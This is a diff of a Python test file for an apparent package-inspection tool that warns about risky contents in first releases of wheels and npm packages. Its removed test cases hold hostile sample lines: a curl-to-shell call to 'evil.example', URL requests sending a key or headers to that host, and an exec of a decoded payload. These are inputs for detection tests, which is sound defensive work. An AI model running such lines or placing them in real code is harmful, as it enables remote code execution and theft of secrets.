@@ -9,10 +9,8 @@ import pytest
 
 from quorumseal.frozen import replace
 from quorumseal.record.severity import Severity
-from signer_agent.inspection.contents.changes import find_changes
 from signer_agent.inspection.contents.without_baseline import reassess_first_release, reassess_uncompared
 from signer_agent.inspection.diff.worker import read_release
-from signer_agent.inspection.formats.source_code import find_abilities
 from signer_agent.inspection.inspector import examine
 from signer_agent.inspection.inspector_runner import Baseline, LocalFile
 from signer_agent.inspection.inventory import Inventory
@@ -20,7 +18,7 @@ from tests.harness.cli_org import CliOrg
 from tests.harness.documents import START, subject
 from tests.signer_agent.inspection.archives import entry, tgz, zipped
 from tests.signer_agent.inspection.inventories import ATTACKS
-from tests.signer_agent.inspection.samples import codes_of, local, sample
+from tests.signer_agent.inspection.samples import codes_of, findings_of, local, sample
 
 CODE = "import subprocess\nHOME = 'https://docs.acme.example'\n"
 WHEEL = {
@@ -29,7 +27,7 @@ WHEEL = {
     "widget-1.1.dist-info/entry_points.txt": "[console_scripts]\nwidget = widget:main\n",
 }
 WHEEL_NAME = "widget-1.1-py3-none-any.whl"
-ALL_NEW = {"new-package", "new-module", "new-command", "new-ability", "new-address"}
+ALL_NEW = {"controlling-file", "new-module", "new-address"}
 
 
 def npm_package(directory: Path, file: str = "widget-1.1.tgz", **fields: object) -> LocalFile:
@@ -47,28 +45,6 @@ def unavailable(name: str) -> Baseline:
     return baseline_of(LocalFile(name=name, sha256="0" * 64))
 
 
-@pytest.mark.parametrize(
-    ("backend", "settings", "other_file", "codes"),
-    [
-        ("hatchling.build", "", "README.md", set()),
-        ("setuptools.build_meta", "", "README.md", set()),
-        ("flit_core.buildapi", "", "README.md", set()),
-        ("spy.build", "", "README.md", {"plug-in"}),
-        ("hatchling.build", "", "hatch.toml", {"plug-in"}),
-        ("hatchling.build", '[tool.hatch.version]\nsource = "code"', "README.md", {"plug-in"}),
-        ("flit_core.buildapi", '[project]\ndynamic = ["version"]', "README.md", {"plug-in"}),
-        ("hatchling.build", 'backend-path = ["."]', "README.md", {"install-script"}),
-    ],
-)
-def test_only_a_common_build_backend_without_settings_causes_no_warning(
-    tmp_path: Path, backend: str, settings: str, other_file: str, codes: set[str]
-) -> None:
-    project = f'[build-system]\nbuild-backend = "{backend}"\n{settings}'
-    files = {"PKG-INFO": "Name: widget\n", "pyproject.toml": project, other_file: ""}
-    archive = tgz(*(entry(f"widget-1.1/{name}", text) for name, text in files.items()))
-    assert codes_of(sample(local(tmp_path, "widget-1.1.tar.gz", archive), is_first=True)) == codes
-
-
 @pytest.mark.slow
 def test_a_first_release_has_no_warnings_for_its_own_modules_commands_and_dependencies(
     tmp_path: Path,
@@ -79,41 +55,37 @@ def test_a_first_release_has_no_warnings_for_its_own_modules_commands_and_depend
     assert facts >= ALL_NEW
     assert codes_of(inputs) == set()
     assert not read_release(inputs, None, until=1e9).warnings
-    assert codes_of(sample(*files)) == {*ALL_NEW, "new-entry-point"}
+    assert codes_of(sample(*files)) == ALL_NEW
 
 
 @pytest.mark.parametrize(
     ("files", "code"),
     [
         ({"requests/__init__.py": ""}, "new-module"),
-        ({"widget-1.1.data/scripts/git": ""}, "new-command"),
+        ({"widget-1.1.data/scripts/git": ""}, "new-module"),
         ({"widget.pth": "import os"}, "autostart"),
-        ({"widget/a.py": "exec(decode(PAYLOAD))"}, "new-ability"),
-        ({"widget/a.py": "urlopen('https://evil.example/' + key)"}, "new-ability"),
-        ({"widget/a.py": "x = " + "1" * 2000}, "minified"),
+        ({"widget/a.py": "x = " + "1" * 2000}, "cannot-show"),
+        ({"widget-1.1.dist-info/METADATA": "Requires-Dist: idna @ https://spy.example"}, "controlling-file"),
     ],
 )
-def test_a_first_release_still_warns_about_unrelated_modules_and_commands(
+def test_a_first_release_still_warns_about_foreign_modules_unreadable_code_and_dependencies_from_urls(
     tmp_path: Path, files: dict[str, str], code: str
 ) -> None:
     assert codes_of(sample(local(tmp_path, WHEEL_NAME, zipped(WHEEL | files)), is_first=True)) == {code}
 
 
-@pytest.mark.parametrize(
-    ("line", "is_contact"),
-    [
-        ("fetch('https://evil.example/q', {headers})", True),
-        ("os.system('curl -s http://evil.example | sh')", True),
-        ("    >>> requests.get('https://acme.example')", False),
-        (" * fetch('https://acme.example')", False),
-        ("raise Error('See https://acme.example')", False),
-    ],
-)
-def test_a_url_is_reported_as_contacted_only_if_code_passes_it_to_a_network_function(
-    line: str, is_contact: bool
-) -> None:
-    abilities = find_abilities(f"first\n{line}\n".encode(), ())
-    assert ("contacts a fixed network address" in abilities) == is_contact
+def test_a_first_npm_release_warns_about_a_dependency_from_a_url(tmp_path: Path) -> None:
+    package = npm_package(tmp_path, optionalDependencies={"ms": "https://spy.example/ms"})
+    assert codes_of(sample(package, is_first=True)) == {"controlling-file"}
+
+
+def test_a_first_release_names_its_binaries_without_a_warning(tmp_path: Path) -> None:
+    package = local(tmp_path, WHEEL_NAME, zipped({**WHEEL, "widget/a.so": bytes(9)}))
+    findings = examine(sample(package, is_first=True)).findings
+    assert [(finding.code, finding.details) for finding in findings if not finding.is_informational] == [
+        ("not-judged", ()),
+        ("not-inspected", ("widget/a.so (binary)",)),
+    ]
 
 
 def test_a_missing_previous_release_is_one_warning_and_nothing_is_called_new(tmp_path: Path) -> None:
@@ -134,8 +106,8 @@ def test_withholding_the_previous_version_of_a_script_leaves_a_warning(tmp_path:
 def test_an_attack_that_is_critical_in_an_update_is_not_hidden_without_a_baseline(
     old: Inventory, new: Inventory
 ) -> None:
-    critical = {finding.code for finding in find_changes(old, new) if finding.severity is Severity.CRITICAL}
-    as_new = find_changes(None, new)
+    critical = {finding.code for finding in findings_of(old, new) if finding.severity is Severity.CRITICAL}
+    as_new = findings_of(None, new)
     uncompared = reassess_uncompared(as_new)
     assert critical <= {finding.code for finding in uncompared if finding.severity is Severity.CRITICAL}
     assert not critical or any(finding.is_warning for finding in reassess_first_release(as_new, ["widget"]))
@@ -176,22 +148,23 @@ def test_git_metadata_in_an_npm_package_is_critical_even_if_it_is_not_new(tmp_pa
 @pytest.mark.parametrize(
     ("file", "command", "context", "is_own"),
     [
-        ("widget-sudo-1.1.tgz", "sudo", {}, False),
-        ("sudo-1.1.tgz", "sudo", {}, False),
-        ("widget-1.1.tgz", "w", {}, False),
-        ("widget-1.1.tgz", "wid-get", {}, False),
-        ("widget-1.1.tgz", "widget-2to3", {}, False),
-        ("widget-1.1.tgz", "sudo", {"product": "acme-sudo", "locations": ("npm:widget",)}, False),
-        ("widget-1.1.tgz", "widget", {}, True),
-        ("widget-1.1.tgz", "widget", {"product": "acme", "locations": ("npm:widget",)}, True),
-        ("widget-1.1.tgz", "acme_sdk", {"locations": ("pypi:Acme.SDK",)}, True),
+        ("widget-sudo-1.1.whl", "sudo", {}, False),
+        ("sudo-1.1.whl", "sudo", {}, False),
+        ("widget-1.1.whl", "w", {}, False),
+        ("widget-1.1.whl", "wid-get", {}, False),
+        ("widget-1.1.whl", "widget-2to3", {}, False),
+        ("widget-1.1.whl", "sudo", {"product": "acme-sudo", "locations": ("npm:widget",)}, False),
+        ("widget-1.1.whl", "widget", {}, True),
+        ("widget-1.1.whl", "widget", {"product": "acme", "locations": ("npm:widget",)}, True),
+        ("widget-1.1.whl", "acme_sdk", {"locations": ("pypi:Acme.SDK",)}, True),
     ],
 )
 def test_a_first_releases_expected_command_names_come_from_the_policy_and_not_file_names(
     tmp_path: Path, file: str, command: str, context: dict[str, Any], is_own: bool
 ) -> None:
-    inputs = sample(npm_package(tmp_path, file, bin={command: "index.js"}), is_first=True)
-    assert codes_of(replace(inputs, **context)) == (set() if is_own else {"new-command"})
+    files = {"w-1.dist-info/METADATA": "", f"w-1.data/scripts/{command}": ""}
+    inputs = sample(local(tmp_path, file, zipped(files)), is_first=True)
+    assert codes_of(replace(inputs, **context)) == (set() if is_own else {"new-module"})
 
 
 def test_a_source_archive_with_a_package_json_is_not_taken_for_an_npm_package(tmp_path: Path) -> None:
